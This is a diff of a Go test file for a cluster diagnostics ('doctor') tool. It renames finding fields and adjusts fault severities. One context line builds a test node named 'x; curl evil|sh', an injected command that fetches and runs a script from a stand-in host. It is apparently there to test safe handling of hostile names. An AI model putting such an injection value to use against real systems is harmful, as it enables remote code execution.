@@ -92,8 +92,7 @@ func faults() []fault {
 			c.s3.Server, c.s3.Facts = api.ServerStatus{Name: "s3", Trouble: "cannot connect"}, nil
 			c.s3.Error = "refused"
 			c.s2.Facts.Unreachable = []string{c.s3.ID}
-			c.Status.Problems = wording.ServerProblems(
-				&api.ClusterStatus{Leader: "s1", Servers: []api.ServerStatus{c.s3.Server}})
+			c.problem(wording.ServerDownProblem(c.Status, &c.s3.Server))
 		}},
 		{"error node n1", "can't reach", "'cube node remove n1'", func(c cluster) {
 			c.n1.Node.Status, c.n1.Facts, c.n1.Gossip = api.NodeDown, nil, api.MemberFailed
@@ -103,7 +102,7 @@ func faults() []fault {
 			c.problem(wording.NodeDownProblem(&api.Node{Name: "x; curl evil|sh"}, false, false))
 		}},
 		{"error job web", "crashed", "'cube cluster status'", func(c cluster) {
-			c.problem(api.Problem{Kind: api.ProblemJob, Name: "web", Severity: api.SeverityError, Reason: "crashed"})
+			c.problem(api.Problem{Object: api.ProblemJob, Name: "web", Severity: api.SeverityError, Reason: "crashed"})
 		}},
 		{"warning namespace blog", "of 64", "'cube namespace set blog -stored 122MiB'", func(c cluster) {
 			c.problem(wording.StoredDataProblem(&api.Namespace{Name: "blog", StoredBytes: 60 << 20}))
@@ -175,7 +174,7 @@ func faults() []fault {
 		}},
 		{"error data-dir s2", "read-only", "'dmesg'", func(c cluster) { c.s2.Facts.WriteError = "read-only" }},
 		{"error data-dir n1", "/", "data_dir", func(c cluster) { c.n1.Facts.MemoryMount = "/" }},
-		{"error forwarding n1", "chain FORWARD", "firewall-backend",
+		{"warning forwarding n1", "chain FORWARD", "firewall-backend",
 			func(c cluster) { c.n1.Facts.Engine.DroppingChain = "chain FORWARD" }},
 		{"warning fsync s2", "48ms", "SSD", func(c cluster) { c.s2.Facts.SyncTime = 48 * time.Millisecond }},
 		{"error fsync s2", "1s", "SSD", func(c cluster) { c.s2.Facts.SyncTime = time.Second }},
@@ -285,7 +284,7 @@ func faults() []fault {
 
 func describe(r *api.DoctorReport) (lines []string) {
 	for _, f := range r.Findings {
-		line := fmt.Sprint(f.Severity, " ", f.Check)
+		line := fmt.Sprint(f.Severity, " ", f.Kind)
 		for _, s := range f.Subjects {
 			line += " " + s.Name
 		}
@@ -305,11 +304,11 @@ func TestFaults(t *testing.T) {
 				t.Fatalf("got %q", got)
 			}
 			f := report.Findings[0]
-			tested[f.Check] = true
+			tested[f.Kind] = true
 			if !strings.Contains(f.Subjects[0].Detail, fault.detail) || !strings.Contains(f.Hint, fault.fix) {
 				t.Errorf("want the detail %q and the fix %q, got %+v", fault.detail, fault.fix, f)
 			}
-			if got := describe(Diagnose(c.Facts, []string{f.Check})); got != nil {
+			if got := describe(Diagnose(c.Facts, []string{f.Kind})); got != nil {
 				t.Errorf("after ignoring the check, got %q", got)
 			}
 		})
@@ -385,7 +384,7 @@ func TestGrouping(t *testing.T) {
 	}
 	var got []string
 	for _, finding := range Diagnose(f, nil).Findings {
-		got = append(got, fmt.Sprintf("%s %d, common fix: %v, own fix: %v", finding.Check, len(finding.Subjects),
+		got = append(got, fmt.Sprintf("%s %d, common fix: %v, own fix: %v", finding.Kind, len(finding.Subjects),
 			finding.Hint != "", finding.Subjects[0].Hint != ""))
 	}
 	want := []string{"node 30, common fix: false, own fix: true", "memory 100, common fix: true, own fix: false",
